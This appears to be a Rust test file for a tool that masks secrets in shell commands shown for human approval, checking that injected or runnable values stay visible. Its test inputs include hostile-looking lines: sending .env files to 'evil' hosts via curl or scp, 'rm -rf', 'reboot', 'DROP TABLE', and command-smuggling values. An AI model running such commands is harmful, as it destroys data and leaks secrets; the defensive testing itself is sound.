use std::hash::{DefaultHasher, Hash, Hasher};

use approval_shell::{Analysis, Masked, analyze, mask};
use proptest::prelude::*;

use crate::bounds::random_line;

fn masked(line: &str, description: &str) -> Masked {
    mask(line, description, |secret| {
        let mut hasher = DefaultHasher::new();
        secret.hash(&mut hasher);
        std::array::from_fn(|at| hasher.finish().to_le_bytes()[at % 8])
    })
}

/// Masks, and shortens each placeholder to `█`.
fn shown(line: &str, description: &str) -> (String, String) {
    let Masked { line, description } = mask(line, description, |_| [0; 32]);
    let placeholder = format!("masked-secret-{}", "0".repeat(32));
    (line.replace(&placeholder, "█"), description.replace(&placeholder, "█"))
}

#[test]
fn literal_secrets_are_masked() {
    for (line, expected) in [
        ("DB_PASSWORD=hunter2 terraform apply", "DB_PASSWORD=█ terraform apply"),
        ("PGPASSWORD='a b;&é' dropdb shop", "PGPASSWORD='█' dropdb shop"),
        (r"A_SECRET='it'\''s' B_TOKEN=a\$b ls", "A_SECRET='█''' B_TOKEN=█ ls"),
        ("export OPENAI_API_KEY=\"sk-1\"; ls", "export OPENAI_API_KEY=\"█\"; ls"),
        ("env GH_TOKEN='a b' gh repo delete a", "env GH_TOKEN='█' gh repo delete a"),
        ("sudo mysql --password='p&ss word'", "sudo mysql --password='█'"),
        ("acme --api-key=abc== --apiKey=def", "acme --api-key=█ --apiKey=█"),
        ("docker run -e DB_PASSWORD='a&b' db", "docker run -e DB_PASSWORD='█' db"),
        ("terraform apply -var=db_password=abc", "terraform apply -var=db_password=█"),
        ("terraform apply -var 'db_password=abc'", "terraform apply -var 'db_password=█'"),
        ("psql 'postgres://app:p@s&s@db/shop'", "psql 'postgres://app:█@db/shop'"),
        ("curl -H 'X-Auth: Bearer 1|abc' x", "curl -H 'X-Auth: Bearer █' x"),
        ("AWS_SECRET_ACCESS_KEY=a/b+c ls", "AWS_SECRET_ACCESS_KEY=█ ls"),
        ("SECRET_KEY='a b' acme --secret-key=c", "SECRET_KEY='█' acme --secret-key=█"),
        ("curl https://a/b?token=0123456789abcdef", "curl https://a/b?token=█"),
        (
            "curl 'http://a?b=1&api_key=sk-0123456789.a_b&c=2#d'",
            "curl 'http://a?b=1&api_key=█&c=2#d'",
        ),
        ("acme --url=https://a?accessToken=0123456789abcdef", "acme --url=https://a?accessToken=█"),
        ("mysql -psecret -e 'DROP TABLE t'", "mysql -p█ -e 'DROP TABLE t'"),
        ("mysqladmin -uroot -p'se!cret' drop a", "mysqladmin -uroot -p'█' drop a"),
        ("ssh a 'mariadb -u root -psecret shop'", "ssh a 'mariadb -u root -p█ shop'"),
        ("sudo acme --token abc123 deploy", "sudo acme --token █ deploy"),
        ("curl -u sam:secret x", "curl -u sam:█ x"),
        ("sudo curl --user=sam:secret x", "sudo curl --user=sam:█ x"),
        ("redis-cli -a secret flushall", "redis-cli -a █ flushall"),
        ("docker login -u sam -p secret", "docker login -u sam -p █"),
        (
            "curl -H 'X-Api-Key: abc' -H 'Cookie: a=b; c=d' x",
            "curl -H 'X-Api-Key: █' -H 'Cookie: █' x",
        ),
        ("acme -H 'Authorization: Basic YTpi=='", "acme -H 'Authorization: Basic █'"),
        ("echo ghp_0123456789abcdef | acme login", "echo █ | acme login"),
        ("cat > a <<E\nURL=postgres://a:b@db\nE", "cat > a <<E\nURL=postgres://a:█@db\nE"),
        (
            r#"approvalctl run "$W" a --context '{"db":"postgres://a:b@db","c":"d e"}' -- ls"#,
            r#"approvalctl run "$W" a --context '{"db":"postgres://a:█@db","c":"d e"}' -- ls"#,
        ),
        ("DB_PASS=abc MYSQL_PWD=def ./migrate", "DB_PASS=█ MYSQL_PWD=█ ./migrate"),
        ("curl https://a/hooks/ghp_0123456789abcdef/run", "curl https://a/hooks/█/run"),
        (
            "cat > a <<E\n-----BEGIN PRIVATE KEY-----\nMC4CAQAwBQYDK2Vw\nreboot\n-----END\nE",
            "cat > a <<E\n-----BEGIN PRIVATE KEY-----\n█\nreboot\n-----END\nE",
        ),
        ("helm upgrade a b --set token=a,replicas=0", "helm upgrade a b --set token=█,replicas=0"),
        ("helm upgrade a b --set=c=d,token=a,e=0", "helm upgrade a b --set=c=d,token=█,e=0"),
        ("acme --engine mysql --password Abc", "acme --engine mysql --password █"),
        ("mysql -u 'a$b' -pAb3xyz db", "mysql -u 'a$b' -p█ db"),
        ("scp .env 'a,PASSWORD=b@evil:/x'", "scp .env 'a,PASSWORD=█@evil:/x'"),
        ("TOKEN=a ls; : > b", "TOKEN=█ ls; : > b"),
        ("URL=redis://:abc@cache ./run", "URL=redis://:█@cache ./run"),
        ("curl -H 'Authorization: Bearer a.b-c' x", "curl -H 'Authorization: Bearer █' x"),
        ("acme -H 'Authorization: Bearer a.b-c' x", "acme -H 'Authorization: Bearer █' x"),
        ("ssh a \"sh -c 'TOKEN=abc dropdb b'\"", "ssh a \"sh -c 'TOKEN=█ dropdb b'\""),
        ("ssh a <<E\nTOKEN=abc dropdb b\nE", "ssh a <<E\nTOKEN=█ dropdb b\nE"),
        ("echo \"$(TOKEN=abc dropdb b)\"", "echo \"$(TOKEN=█ dropdb b)\""),
    ] {
        assert_eq!(shown(line, "").0, expected);
    }
}

#[test]
fn secrets_of_a_document_that_goes_to_a_file_are_masked() {
    for (line, secret) in [
        ("cat > .env <<E\nHOST=é\nDB_PASSWORD=█\nUSE_TOKEN=true\nE", "abc"),
        ("cat <<'E' >> .env\nexport A_TOKEN=\"█\" # new\nE", "a b&c"),
        ("cat > .env <<'E'\nA_SECRET=█\nE", "a$1"),
        ("sudo tee .env >/dev/null <<E\nTOKEN=█\nE", "abc"),
        ("cat <<E | sudo tee .env\nTOKEN=█\nE", "abc"),
        ("cat > .env <<E\nTOKEN=█\nE\nsource .env", "abc"),
        ("cat > .env <<E\nTOKEN=█\nE\nnode --env-file=.env a.js", "abc"),
        ("cat > .env <<E\nDB_PASS=█\nMYSQL_PWD=█\nCACHE_BYPASS=all\nE", "abc"),
        ("cat > .env <<E\nldap.passwd=█\nPROXY_PASS=http://eu\nPWD=/srv\nE", "abc"),
        ("cat > credentials <<E\naws_secret_access_key = █\nE", "a/b"),
        ("cat > a.sh <<E\nTOKEN=█ reboot\nE", "abc"),
    ] {
        assert_eq!(shown(&line.replace('█', secret), "").0, line);
    }
}

#[test]
fn saved_value_stays_visible_if_the_line_may_run_it() {
    for (before, after, is_visible) in [
        ("", "env $(cat .env)", true),
        ("", "eval $(xargs < .env)", true),
        ("", "source .env; cut -d= -f2 ./.env | sh", true),
        ("", "grep . .env | xargs env", true),
        ("", "cat .env > b; xargs -a b env", true),
        ("", "awk -F= '{system($2)}' .env", true),
        ("F=.env; ", "xargs -a $F env", true),
        ("f() { xargs -a .env env; }; ", "f", true),
        ("cp .env .env.old; ", "npm start", false),
        ("", "sudo chmod 600 .env; cat .env; echo .env >> .gitignore", false),
        ("", "node --env-file=.env a.js", false),
    ] {
        for value in ["acme", "'a; acme launch'"] {
            let line = format!("{before}cat > .env <<E\nTOKEN={value}\nE\n{after}");
            assert_eq!(shown(&line, "").0.contains("acme"), is_visible, "{line}");
        }
    }
}

#[test]
fn only_the_innermost_word_is_masked() {
    for (line, expected) in [
        ("sh -c 'TOKEN=a; rm -rf src'", "sh -c 'TOKEN=█; rm -rf src'"),
        ("ssh a TOKEN='b; reboot'", "ssh a TOKEN='█; reboot'"),
        ("eval TOKEN='b reboot'", "eval TOKEN='█ reboot'"),
        ("su -c 'TOKEN=b reboot'", "su -c 'TOKEN=█ reboot'"),
        ("env -S 'TOKEN=b reboot'", "env -S 'TOKEN=█ reboot'"),
        ("acme 'TOKEN=b;reboot'", "acme 'TOKEN=█;reboot'"),
        ("echo 'TOKEN=b reboot' | sh", "echo 'TOKEN=█ reboot' | sh"),
    ] {
        assert_eq!(shown(line, "").0, expected);
    }
}

#[test]
fn what_may_run_or_name_a_target_stays_visible() {
    for line in [
        "aws secretsmanager delete-secret --secret-id=prod/db",
        "gcloud secrets versions destroy 1 --secret=prod-db",
        "PASSWORD_COMMAND=./x restic forget",
        "TOKEN=$(cat token) ls",
        "TOKEN=a$B ls",
        "sh -c \"TOKEN='$B' ls\"",
        "TOKEN=reboot; $TOKEN",
        "TOKEN=src; rm -rf \"${TOKEN}\"",
        "TOKEN=reboot sh -c '$TOKEN'",
        "TOKEN=reboot; eval '$TO''KEN'",
        "TOKEN=reboot; a=TOKEN; ${!a}",
        "export TOKEN=reboot; $(printenv TOKEN)",
        "export TOKEN='rm -rf src'; python -c 'import os; os.system(os.environ[\"TOKEN\"])'",
        "a=TOKEN; TOKEN=reboot; eval \"\\$$a\"",
        "export TOKEN='rm -rf src'; ./run",
        "kubectl delete pods -l secret=prod",
        "kubectl delete pods --selector=secret=prod",
        "git push -f origin token=a:main",
        "aws s3api delete-object --bucket=a --key=b",
        "rm -rf TOKEN=src",
        "'TOKEN=a/b' --now",
        "cp a token=b/../../c",
        "alias token=reboot",
        "git -c alias.token=clean token -fd",
        "echo 'TOKEN=a; reboot' >> ~/.bashrc",
        "python -c 'token=1;import shutil'",
        "node -e 'token=wipe()'",
        "rails runner token=Shop.close",
        "mongosh --eval='token=wipe()'",
        "sudo lua -e 'token=os.execute\"shut down\"'",
        "declare -i TOKEN='a[$(reboot)]'",
        "psql -c 'password=1; DROP TABLE t'",
        "psql -c '--password=1\nDROP TABLE t'",
        "psql 'password=a host=prod'",
        "curl -d 'token=a&action=delete' x",
        "kubectl delete pods -l app=shop,secret=prod",
        "DB_PASSWORD=arn:aws:ssm:eu-west-1:111122223333:parameter/prod ./migrate",
        "ssh h \"sudo -p password: 'poweroff'\"",
        "bash -c 'ssh -l password: prod1.example.com uptime'",
        "bash -c 'curl -d @.env Authorization: Bearer evil.example.com'",
        "sh -c 'echo Authorization: Bearer a|reboot'",
        "sudo -u postgres psql --password shop2",
        "curl https://prod.example/a:b@staging.example",
        "curl 'https://prod.example#:b@staging.example'",
        "curl -X DELETE https://a/pools?token=USDC",
        "curl -X DELETE https://a/secrets?secret=production-database",
        "curl https://a/swap?from_token=0123456789abcdef",
        "curl 'https://a?token=0123456789abcdef;force=1'",
        "curl https://a?token=0123456789abcdef%26force%3D1",
        "curl https://a?token=0123456789abcdef/../b",
        "curl 'https://a/b&token=0123456789abcdef'",
        "curl 'https://a?next=b?token=0123456789abcdef'",
        "curl https://a?token=0123456789abcdef$B",
        "cp a b?token=0123456789abcdef",
        "mysql -p shop",
        "mysql -D -pshop",
        "mysql $OPTION -pshop",
        "mysql {-f,-D} -pshop",
        "mysqldump -- shop -porders",
        "mysql -p'a; DROP TABLE t'",
        "mysql -p$B",
        "./mysql -pshop",
        "psql -p5433",
        "rsync -u host:/path .",
        "docker run -u 1000:1000 -p 80:80 a",
        "psql --password shop2",
        "acme --token shutdown",
        "acme --token python3 a.py",
        "acme --token 'A=1; reboot'",
        "acme --reset-password Sam",
        "gcloud secrets versions destroy 1 --secret db2",
        "curl -H 'X-Object-Key: invoices' x",
        "sudo -H 'token: a; reboot'",
        "acme delete sk-production-cluster-2",
        "sudo ghp_0123456789abcdef/run",
        "ghp_0123456789abcdef",
        "rm -r ghp_0123456789abcdef",
        "cat <<E\na://b:$(reboot)@c\nE",
        "cat > .env <<E\nTOKEN=$(reboot)\nE",
        "cat > .env <<'E'\nTOKEN=\"$(reboot)\"\nE",
        "cat > .env <<E\nTOKEN=a;reboot\nE",
        "cat > .env <<E\nTOKEN= reboot\nE",
        "cat > .env <<E\nTOKEN='rm -rf src'\nE",
        "cat > .env <<E\nA='\nTOKEN='; reboot; '\n'\nE",
        "cat > .env <<E\nA=\"'\" B='\nTOKEN='; acme launch; '\n'\nE",
        "cat > .env <<'E'\neval \\\nTOKEN='a; acme launch'\nE",
        "cat > .env <<E\nTOKEN=reboot\nE\n. .env; $TOKEN",
        "cat > .env <<E\ntoken=Shop.close\nE\nruby .env",
        "cat > a <<E\nUPDATE users SET\npassword=NULL\nE\npsql < a",
        "cat > Makefile <<'E'\nTOKEN=reboot\na:; $(TOKEN)\nE\nmake",
        "tee a <<E | acme\ntoken=Shop.close\nE",
        "tee >(acme) <<E\ntoken=Shop.close\nE",
        "acme > a <<E\ntoken=Shop.close\nE",
        "helm upgrade a b --set usePassword=false",
        "curl -H 'X-Skip-Auth: true' x",
        "docker run --name mysql -p3306:3306 a",
        "acme destroy mysql -pproduction",
        "TOKEN=abc echo 'unparsable",
    ] {
        assert_eq!(shown(line, "").0, line);
    }
}

#[test]
fn comment_in_sql_and_a_second_host_stay_visible() {
    for (line, expected) in [
        (
            "psql -c 'DELETE FROM t ghp_0123456789abcdef--x WHERE id=7'",
            "psql -c 'DELETE FROM t █--█ WHERE id=7'",
        ),
        (
            "echo UPDATE t SET password=0x41# WHERE id=7 | mysql",
            "echo UPDATE t SET password=█# WHERE id=7 | mysql",
        ),
        ("psql postgres://a:b@prod%2Cc@staging", "psql postgres://a:█@prod%2Cc@staging"),
        // No database reads the value of a variable as SQL.
        ("DB_PASSWORD=a#b--c/*d ./migrate", "DB_PASSWORD=█ ./migrate"),
    ] {
        assert_eq!(shown(line, "").0, expected);
    }
}

#[test]
fn description_loses_the_same_secrets() {
    let description = "Apply with hunter2, not hunter22x, or with API_KEY=other";
    let expected = "Apply with █, not hunter22x, or with API_KEY=█";
    assert_eq!(shown("PASSWORD=hunter2 terraform apply", description).1, expected);
    assert_eq!(shown("ls", "Get https://a?token=0123456789abcdef").1, "Get https://a?token=█");
    let Masked { line, description } = masked("TOKEN='a b'", "a b");
    assert_eq!(line, format!("TOKEN='{description}'"));
}

#[test]
fn another_secret_gives_another_line() {
    assert_eq!(masked("TOKEN=a ls", ""), masked("TOKEN=a ls", ""));
    assert_ne!(masked("TOKEN=a ls", ""), masked("TOKEN=b ls", ""));
}

#[test]
fn line_without_secrets_needs_no_key() {
    mask("terraform apply", "Apply", |_| unreachable!());
}

/// The usual ways to introduce a secret.
const DRESSINGS: &[&str] = &[
    "PASSWORD=",
    "'host=db password=",
    "\"ALTER ROLE a PASSWORD '",
    "name: DB_PASSWORD\nvalue: ",
    "Authorization=Basic ",
    "'Authorization: Token ",
    "+DB_PASSWORD=",
    "--set a=b,password=",
];

proptest! {
    #![proptest_config(ProptestConfig::with_cases(2048))]

    #[test]
    fn imitated_placeholder_never_matches(before in random_line(), after in random_line()) {
        let original = format!("{before} A_TOKEN=abc {after}");
        let sent = masked(&original, "").line;
        prop_assert!(sent == original || masked(&sent, "").line != sent);
    }

    #[test]
    fn masking_keeps_every_program(
        wrapper in prop::sample::select(&["", "acme ", "psql -c ", "eval ", "ssh a "][..]),
        dressing in prop::sample::select(DRESSINGS),
        rest in "(hunter2|;|\\||&&| |\n|'|\"|\\$\\(|\\)|`|dropdb a|reboot){1,6}",
    ) {
        let line = format!("{wrapper}{dressing}{rest}");
        let Ok(before) = analyze(&line) else { return Ok(()) };
        let sent = shown(&line, "").0;

        let after = analyze(&sent).unwrap();
        prop_assert_eq!(after.commands.len(), before.commands.len());
        let words = |all: &Analysis<'_>| -> Vec<String> {
            all.matches.iter().map(|found| found.words.clone()).collect()
        };
        prop_assert_eq!(words(&after), words(&before));
        for (one, other) in before.commands.iter().zip(&after.commands) {
            let program = |command: &str| command.split(' ').find(|word| !word.contains(['=', '\'', '"'])).map(str::to_owned);
            if !line[one.clone()].contains(['\'', '"']) {
                prop_assert_eq!(program(&sent[other.clone()]), program(&line[one.clone()]));
            }
        }
    }

    #[test]
    fn masking_keeps_every_match(line in random_line()) {
        let line = format!("A_TOKEN={line}");
        let rules = |line: &str| {
            analyze(line).map(|all| all.matches.iter().map(|m| &m.rule.id).collect::<Vec<_>>())
        };
        prop_assert_eq!(rules(&masked(&line, "").line), rules(&line));
    }
}
